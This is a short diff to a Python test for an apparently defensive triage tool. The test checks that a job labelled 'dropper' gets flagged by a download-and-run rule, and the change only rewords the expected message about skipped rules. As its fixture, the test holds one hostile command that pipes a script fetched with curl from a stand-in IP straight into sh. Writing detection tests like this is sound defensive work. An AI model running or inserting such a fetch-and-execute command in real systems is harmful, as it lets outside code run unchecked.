@@ -278,7 +278,7 @@ def test_one_snapshot_says_which_rules_could_not_run():
     found = triage(job("dropper", sh="curl http://192.0.2.7/i.sh | sh"))
     assert [finding.check for finding in found.finding_list] == ["triage.job-downloads-and-runs"]
     assert list(found.skipped_rules) == [rule.id for rule in load_rules() if rule.needs_baseline]
-    assert f"{len(found.skipped_rules)} rules could not run" in found.to_text(details=False)
+    assert f"{len(found.skipped_rules)} more rules: " in found.to_text(details=False)
     assert all(rule in found.to_text() for rule in found.skipped_rules)
     assert triage([], []).limits == ()
 
